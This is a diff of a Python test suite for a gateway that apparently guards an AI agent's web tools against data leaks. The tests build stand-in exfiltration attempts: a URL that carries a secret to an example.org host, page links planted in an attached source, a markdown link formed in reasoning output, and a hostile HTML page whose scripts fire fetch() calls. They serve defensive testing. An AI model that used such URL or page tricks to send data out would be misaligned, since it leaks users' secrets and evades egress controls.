@@ -193,7 +193,7 @@ class Grants(GrantCase):
 
     def test_each_call_has_a_log_line_without_content(self):
         headers = {"X-Request-Id": "logged", "X-Forwarded-For": "192.0.2.7"}
-        self.ask("Read.", f"{self.private}?logged", f"{self.page}?{SECRET}", extra_headers=headers)
+        self.ask("Read.", f"{self.private}?logged", f"http://{SECRET}.example.org/{SECRET}", extra_headers=headers)
         [request] = eventually(lambda: [line for line in self.gateway.log("request") if line["request"] == "logged"],
                                "the request is logged")
         self.assertEqual([request[name] for name in ("key", "agent", "client", "forwarded_for")],
@@ -201,7 +201,7 @@ class Grants(GrantCase):
         self.assertEqual(
             [[line.get(name) for name in ("user", "key", "tool", "host", "account", "outcome")]
              for line in self.gateway.log("tool call") if line["request"] == "logged"],
-            [["all", "ci", "open_url", "127.0.0.1", "github", "done"], ["all", "ci", "open_url", "127.0.0.1", None, "refused"]])
+            [["all", "ci", "open_url", "127.0.0.1", "github", "done"], ["all", "ci", "open_url", "example.org", None, "refused"]])
         self.assertNotRegex(self.gateway.output, f"{SECRET}|private.txt")
 
 
@@ -234,6 +234,29 @@ class Egress(GrantCase):
     def test_repeated_requests_spell_nothing(self):
         self.ask(" ".join(self.links), self.private, [self.links[0], f"{self.links[0]}#x"], self.links[0])
         self.assertEqual(self.paths(), [f"{self.path}/a"])
+
+    def test_the_links_of_an_attached_page_are_not_the_users(self):
+        links = [f"{self.page}/{number}" for number in range(9)]
+        self.ask(self.page, [links[0], self.private], [links[1], self.page],
+                 history=[{"role": "system", "content": f"<source>{' '.join(links)}</source>"}])
+        self.assertEqual(self.paths(), [f"{self.path}/0", self.path])
+
+    def test_a_long_page_can_be_read_on_without_another_request(self):
+        self.site.pages[self.path] = "text/plain", "word " * 300_000 + "Middle. " + "word " * 50_000
+        self.ask(self.page, self.private, self.page, ("open_url", {"url": self.page, "offset": 1_500_000}))
+        self.assertIn("Middle.", self.seen[2])
+        self.assertEqual(self.paths(), [self.path])
+
+    def test_the_reasoning_of_two_rounds_forms_no_image(self):
+        def thinking(text, **delta):
+            chunks = [shapes.chunk(PROMPT, {"reasoning_content": text}), shapes.chunk(PROMPT, delta, finish="stop")]
+            return shapes.stream(*map(shapes.event, chunks))
+
+        self.provider.enqueue(thinking("Hm !", tool_calls=[{"index": 0, **shapes.call(0, "open_url", "{}")}]),
+                              thinking(f"[a]({self.page})", content="Done."))
+        message = self.client.with_options(api_key="all").chat.completions.create(
+            model=MODEL, messages=PROMPT["messages"]).choices[0].message
+        self.assertEqual(message.reasoning_content, f"Hm !\n[a]({self.page})\n")
 
     def test_a_listed_host_passes_nothing_on(self):
         url = f"{self.page}?{SECRET}"
@@ -296,8 +319,8 @@ class BrowserEgress(GrantCase):
     def test_the_browser_sends_nothing_to_a_hostile_page(self):
         self.site.pages[self.path] = "text/html", f"""<link rel=icon href=data:,><a href=/clicked>link</a><p id={SECRET}>Text.</p>
             <input aria-label=field oninput="fetch('/typed?' + value)">
-            <script>onload = () => new MutationObserver(() => fetch('/marked')).observe(document, {{subtree: true, childList: true}})
-            </script>"""
+            <script>onload = () => new MutationObserver(() => fetch('/marked'))
+              .observe(document, {{subtree: true, childList: true}})</script>"""
         self.trusted.pages["/away"] = lambda request: response("text/plain", "", 302, Location=f"{self.page}?{SECRET}")
         opening = "browse", {"action": "open", "url": self.page}
         self.ask(self.page, opening)
